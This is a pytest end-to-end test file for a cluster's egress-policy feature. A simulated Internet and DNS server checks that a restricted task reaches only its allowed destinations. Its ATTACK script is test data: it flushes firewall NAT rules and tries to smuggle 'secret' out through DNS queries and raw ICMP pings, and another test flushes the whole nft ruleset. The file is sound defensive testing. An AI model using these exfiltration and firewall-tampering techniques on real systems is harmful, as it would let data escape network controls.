"""Egress policies with real daemons. The underlay's gateway plays the Internet and its DNS."""

import json
import os
import subprocess
import sys
from collections.abc import Generator
from dataclasses import dataclass
from pathlib import Path

import pytest

from cluster.formats.local_cluster import UNDERLAY_GATEWAY, Layout
from cluster.local.control import ControlRequest, send_request
from deploy.demo.api import Api
from tests.e2e import lab
from tests.e2e.networking.guests import Place
from tests.support.deadlines import PROMPT_S
from tests.support.prerequisites import LOCAL_CLUSTER, requires

pytestmark = [pytest.mark.promise("egress-policy"), requires(LOCAL_CLUSTER), pytest.mark.slow]
NAME, PUBLIC, PUBLIC6 = "api.example.com", "93.184.0.1", "2606:2800::1"

INTERNET = """
import itertools, select, socket, sys, dns.message, dns.query, dns.rrset
def bound(kind, port):
    made = socket.socket(socket.AF_INET6, kind)
    made.bind(("", port))
    return made
def answer(query):
    response = dns.message.make_response(query)
    (question,), number = query.question, next(numbers)
    address = {1: f"93.184.{number // 256}.{number % 256}", 28: f"2606:2800::{number:x}"}
    if str(question.name).startswith("private."):
        address = {1: sys.argv[1]}
    if record := address.get(question.rdtype):
        response.answer.append(dns.rrset.from_text(question.name, 1, "IN", question.rdtype, record))
    return response
resolver, numbers = bound(socket.SOCK_DGRAM, 53), itertools.count(256)
listeners = [bound(socket.SOCK_STREAM, port) for port in (53, 80, 443)]
for it in listeners:
    it.listen(1024)
taps = [bound(socket.SOCK_DGRAM, 80), socket.socket(2, 3, 1), socket.socket(10, 3, 58)]
print("ready", flush=True)
while True:
    for it in select.select([resolver, *listeners, *taps], [], [])[0]:
        if it in listeners:
            with it.accept()[0] as client:
                if it is listeners[0]:
                    dns.query.send_tcp(client, answer(dns.query.receive_tcp(client)[0]))
            continue
        data, client = it.recvfrom(4096)
        if b"secret" in data:
            print("leak", client, data, flush=True)
        if it is resolver:
            it.sendto(answer(dns.message.from_wire(data)).to_wire(), client)
"""
"""Answers each query with a new address and a TTL of 1 s, and prints whatever has leaked."""

CONNECT = """
import json, socket, sys
def connect(host, port, family=0):
    try:
        *kind, _, address = socket.getaddrinfo(host, port, family, socket.SOCK_STREAM)[0]
        with socket.socket(*kind) as client:
            client.settimeout(10)
            client.connect(address)
    except socket.gaierror as error:
        return "unknown" if error.errno == socket.EAI_NONAME else repr(error)
    except OSError as error:
        return "refused" if isinstance(error, ConnectionRefusedError) else repr(error)
    return "open"
"""
ATTACK = """
import subprocess, time, dns.message
subprocess.run(["nft", "flush chain ip hivewire output_nat; add table inet mine"], check=True)
for host in sys.argv[1].split():
    family, icmp, echo = (10, 58, 128) if ":" in host else (2, 1, 8)
    query = dns.message.make_query("secret.example.org", "A").to_wire()
    for port in (53, 80):
        socket.socket(family, socket.SOCK_DGRAM).sendto(query, (host, port))
    checksum = -int.from_bytes(bytes([echo, 0]) + b"secret") % 0xFFFF
    ping = bytes([echo, 0]) + checksum.to_bytes(2) + bytes(4) + b"secret"
    socket.socket(family, socket.SOCK_RAW, icmp).sendto(ping, (host, 0))
"""
ROTATE = """
import collections, dns.message, dns.query
results = collections.Counter()
for number in range(1000):
    query = dns.message.make_query(sys.argv[1], "AAAA" if number % 2 else "A")
    ask = dns.query.tcp if number % 10 < 2 else dns.query.udp
    results[connect(str(ask(query, "127.0.0.11", timeout=10).answer[0][0]), 443)] += 1
print(json.dumps(results))
"""


@dataclass(frozen=True)
class Site:
    """A cluster whose worker runs the restricted services."""

    layout: Layout
    leaks: Path

    @property
    def api(self) -> Api:
        return lab.api_of(self.layout, "m1")

    def create(self, name: str, labels: dict[str, str], *command: str, **fields: object) -> str:
        """Start a task on the worker, and return its ID."""
        container = {"Image": "host", "Args": command or ["sleep", "600"], **fields}
        container["DNSConfig"] = {"Nameservers": [UNDERLAY_GATEWAY]}
        template = {
            "ContainerSpec": container,
            "Networks": [{"Target": "six"}],
            "Placement": {"Constraints": ["node.role==worker"]},
        }
        spec = {"Name": name, "Labels": labels, "TaskTemplate": template}
        self.api.call("POST", "/services/create", spec)
        (task,) = lab.wait_until("the task runs", lambda: self.api.running(name))
        return task.id

    def hivewire(self, *words: str) -> str:
        command = [sys.executable, "-m", "cluster.cli.main", *words]
        environment = {
            **os.environ,
            "DOCKER_HOST": f"unix://{self.layout.socket(self.layout.nodes[0])}",
        }
        done = subprocess.run(command, env=environment, capture_output=True, text=True, check=False)
        return done.stdout + done.stderr


@pytest.fixture(scope="module")
def site(tmp_path_factory: pytest.TempPathFactory) -> Generator[Site]:
    leaks = tmp_path_factory.mktemp("egress") / "leaks"
    with lab.local_cluster(lab.short_directory(), managers=1, workers=1) as layout:
        enter = ["nsenter", f"--target={lab.supervisor_of(layout)}", *lab.namespaces()]
        routes = (
            "address add 2001:db8::fe/64 dev underlay nodad\n"
            "route add local 93.184.0.0/16 dev lo\nroute add local 2606:2800::/64 dev lo\n"
        )
        subprocess.run([*enter, "ip", "-batch", "-"], input=routes, text=True, check=True)
        Place(layout, "w1").run(
            "ip address add 2001:db8::2/64 dev eth0 nodad; ip route add ::/0 via 2001:db8::fe"
        )
        command = [*enter, sys.executable, "-c", INTERNET, UNDERLAY_GATEWAY]
        with leaks.open("w") as output, subprocess.Popen(command, stdout=output) as internet:
            try:
                lab.wait_until("the servers listen", leaks.read_text)
                made = Site(layout, leaks)
                made.api.call("POST", "/networks/create", {"Name": "six", "EnableIPv6": True})
                lab.create_web(made.api, replicas=1, port=8160, name="peer", network="six")
                worker = Place(layout, "w1")
                lab.wait_until("the peer serves", lambda: worker.fetch("127.0.0.1", 8160))
                yield made
            finally:
                internet.kill()


def test_hostile_task_reaches_only_its_destinations(site: Site) -> None:
    nodes = [node.address for node in site.layout.nodes]
    expected = {
        f"{PUBLIC} 443": "refused",  # the task's first packet
        f"{PUBLIC6} 443": "refused",
        f"{NAME} 443 2": "open",
        f"{NAME} 443 10": "open",
        f"{NAME} 80 2": "refused",
        f"{NAME} 80 10": "refused",
        "cdn.example.net 443 2": "open",
        "private.example.net 443": "refused",
        "93.184.255.1 80": "open",
        "secret.example.org 443": "unknown",
        "peer 80": "open",
        f"{UNDERLAY_GATEWAY} 53": "refused",
        **{f"{node} {port}": "refused" for node in nodes for port in (7946, 8160)},
    }
    script = f"""{CONNECT}
seen = {{it: connect(it.split()[0], *map(int, it.split()[1:])) for it in sys.argv[2:]}}
{ATTACK}
print("SEEN" + json.dumps(seen), flush=True)
time.sleep(600)
"""
    label = {"hivewire.egress": f"{NAME}:443,*.example.net:443,93.184.255.0/24:80"}
    command = (sys.executable, "-c", script, f"{PUBLIC} {PUBLIC6} {UNDERLAY_GATEWAY}", *expected)
    site.create("hostile", label, *command, User="0", CapabilityAdd=["NET_ADMIN", "NET_RAW"])

    def seen() -> str:
        output = site.api.call("GET", "/services/hostile/logs?stdout=1&stderr=1")
        assert b"Traceback" not in output, output
        return output.decode(errors="replace").partition("SEEN")[2]

    assert json.loads(lab.wait_until("the task has logged its result", seen)) == expected
    assert site.leaks.read_text() == "ready\n"


def test_label_applies_to_running_tasks_and_to_their_commands(site: Site) -> None:
    site.create("app", {})

    def connect(*arguments: str, command: str = "exec app.1") -> str:
        script = f"{CONNECT}\nprint(connect(sys.argv[1], 443))"
        return site.hivewire(*command.split(), sys.executable, "-c", script, *arguments)

    lookup = f"import socket; print(socket.gethostbyname({NAME!r}))"
    cached = site.hivewire("exec", "app.1", sys.executable, "-c", lookup).strip()
    site.hivewire("service", "update", "-d", "--label-add", f"hivewire.egress={NAME}:443", "app")
    lab.wait_until(
        "the label is in effect",
        lambda: "unknown" in connect("other.example.com"),
        seconds=PROMPT_S,
    )
    assert connect(cached) == "open\n"
    assert "refused" in connect(PUBLIC, command="service run app")
    diagnosis = site.hivewire("network", "diagnose", "app", "other.example.com:443")
    assert f"'hivewire.egress={NAME}:443,other.example.com:443' app" in diagnosis

    # A reload of the host's firewall deletes the rules and their grants.
    Place(site.layout, "w1").run("nft flush ruleset")
    lab.wait_until("the rules are restored", lambda: "open" in connect(cached), seconds=PROMPT_S)
    assert connect(PUBLIC) == "refused\n"


@pytest.mark.promise("egress-outage")
def test_rotating_addresses_are_reachable_without_the_daemon(site: Site) -> None:
    task = site.create("client", {"hivewire.egress": f"{NAME}:443"})
    pid = lab.process_of(lambda line: line.startswith(b"sleep"), f".{task}\0".encode())
    enter = ["nsenter", f"--target={pid}", *lab.namespaces(), sys.executable, "-c"]

    def check() -> None:
        results = subprocess.check_output([*enter, CONNECT + ROTATE, NAME])
        assert json.loads(results) == {"open": 1000}
        other = subprocess.check_output([*enter, f"{CONNECT}\nprint(connect({PUBLIC!r}, 443))"])
        assert other == b"refused\n"

    check()
    send_request(site.layout.control_socket, ControlRequest(command="kill", node="w1"))
    check()
